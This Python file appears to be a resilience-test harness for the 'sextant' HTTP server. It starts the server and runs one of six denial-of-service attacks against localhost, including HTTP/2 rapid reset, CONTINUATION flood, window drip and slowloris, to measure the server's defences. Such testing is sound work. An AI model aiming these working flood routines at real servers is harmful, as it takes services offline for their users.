"""The two processes of an attack: ``server PROCESSOR`` prints its port, ``NAME PORT`` attacks it until its input ends.

The server runs as ``sextant run`` does. An attacker sits on another machine in earnest: here it takes no processor from
the server, and from the client that is measured only what that one leaves.
"""

import asyncio
import gc
import json
import os
import socket
import sys
from collections.abc import Awaitable, Callable

import uvloop

from sextant.foundation.clock import SystemClock
from sextant.foundation.lifecycle import StandaloneHost
from sextant.wire.http.h2 import frames
from sextant.wire.http.hpack import encode_plain
from sextant.wire.http.messages import Reply, Request, Response
from sextant.wire.http.server import HttpServer, TCPListener
from sextant.wire.limits import Limits, raise_open_files

CLOCK = SystemClock()
BIG = b"x" * 20_000_000
START = frames.PREFACE + frames.settings({})
IDLE = 10_000
PAUSE_SECONDS = 0.1
"""Between one attack's end and the next."""


def head(path: bytes) -> bytes:
    return encode_plain([(b":method", b"GET"), (b":scheme", b"http"), (b":path", path), (b":authority", b"localhost")])


async def serve() -> None:
    raise_open_files(65536)
    server: HttpServer

    async def handler(request: Request) -> Reply:
        match request.path:
            case "/big":
                return Response(200, [], BIG)
            case "/slow":
                await CLOCK.sleep(1)
            case "/stats":
                stats = server.stats
                known = {
                    **stats.abuses,
                    "timeouts": stats.timeouts,
                    "stalled": stats.stalled,
                    "accepted": stats.accepted,
                }
                return Response(200, [], json.dumps({name: count for name, count in known.items() if count}).encode())
        return Response(200, [], b"ok")

    async with StandaloneHost("attacked") as host:
        server = HttpServer(handler, [TCPListener()], Limits())
        await server.start(host)
        gc.collect()
        gc.freeze()
        sys.stdout.write(f"{server.addresses[0][1]}\n")
        sys.stdout.flush()
        await asyncio.to_thread(sys.stdin.read)
        await server.stop()


async def flood(port: int, data: bytes) -> None:
    """Send all of it, again and again: each connection until the server ends it."""
    while True:
        reader, writer = await asyncio.open_connection("127.0.0.1", port)
        try:
            writer.write(START + data)
            await writer.drain()
            await reader.read(-1)
        except ConnectionError:
            pass  # what an attacker must expect
        finally:
            writer.transport.abort()
        await CLOCK.sleep(PAUSE_SECONDS)


async def rapid_reset(port: int) -> None:
    """10,000 streams opened and reset on one connection, again and again."""
    block = head(b"/slow")
    reset = frames.rst_stream
    streams = range(1, 20_001, 2)
    await flood(port, b"".join(frames.headers(n, block, end=True) + reset(n, frames.ErrorCode.CANCEL) for n in streams))


async def continuation_flood(port: int) -> None:
    """A header block of 10,000 CONTINUATIONs without end, again and again."""
    more = frames.frame(frames.CONTINUATION, 0, 1, encode_plain([(b"a", b"b")]))
    await flood(port, frames.frame(frames.HEADERS, 0, 1, head(b"/")) + more * 10_000)


async def window_drip(port: int) -> None:
    """A reply of 20 MB asked for byte by byte."""
    narrow = frames.settings({frames.INITIAL_WINDOW_SIZE: 1})
    await flood(port, narrow + frames.headers(1, head(b"/big"), end=True) + frames.window_update(1, 1) * 10_000)


class Slow:
    """A head that grows by a byte each time."""

    def __init__(self, port: int) -> None:
        self._port = port
        self._socket: socket.socket | None = None

    def grow(self) -> None:
        if self._socket is None:
            self._socket = socket.create_connection(("127.0.0.1", self._port))
            self._socket.send(b"GET / HTTP/1.1\r\nHost: a\r\nX: ")
        try:
            self._socket.send(b"x")
        except ConnectionError:  # the server has had enough of it
            self._socket.close()
            self._socket = None


async def slowloris(port: int) -> None:
    """A thousand heads that grow by a byte every half a second, each at a moment of its own."""
    raise_open_files(65536)
    heads = [Slow(port) for _ in range(1000)]
    due = CLOCK.monotonic()
    while True:
        for head in heads:
            head.grow()
            due += 0.0005
            await CLOCK.sleep(max(due - CLOCK.monotonic(), 0))


async def idle_connections(port: int) -> None:
    """Ten thousand HTTP/2 connections that do nothing."""
    raise_open_files(65536)
    loop = asyncio.get_running_loop()
    kept = []
    for _ in range(IDLE):
        transport, _ = await loop.create_connection(asyncio.Protocol, "127.0.0.1", port)
        transport.write(START)
        kept.append(transport)
    await asyncio.Event().wait()


async def slow_readers(port: int) -> None:
    """Two hundred replies of 20 MB that nobody reads."""
    wide = frames.settings({frames.INITIAL_WINDOW_SIZE: frames.MAX_WINDOW}) + frames.window_update(0, 2**30)
    kept = []
    for _ in range(20):
        _, writer = await asyncio.open_connection("127.0.0.1", port, limit=1024)
        writer.write(START + wide + b"".join(frames.headers(n, head(b"/big"), end=True) for n in range(1, 20, 2)))
        kept.append(writer)
    await asyncio.Event().wait()


ATTACKS: dict[str, Callable[[int], Awaitable[None]]] = {
    "rapid_reset": rapid_reset,
    "continuation_flood": continuation_flood,
    "window_drip": window_drip,
    "slowloris": slowloris,
    "idle_connections": idle_connections,
    "slow_readers": slow_readers,
}


async def attack(name: str, port: int) -> None:
    task = asyncio.ensure_future(ATTACKS[name](port))
    await asyncio.to_thread(sys.stdin.read)
    task.cancel()


if __name__ == "__main__":
    if sys.argv[1] == "server":
        os.sched_setaffinity(0, {int(sys.argv[2])})
        gc.set_threshold(50_000, 20, 20)
        uvloop.run(serve())
    else:
        os.sched_setscheduler(0, os.SCHED_IDLE, os.sched_param(0))
        uvloop.run(attack(sys.argv[1], int(sys.argv[2])))
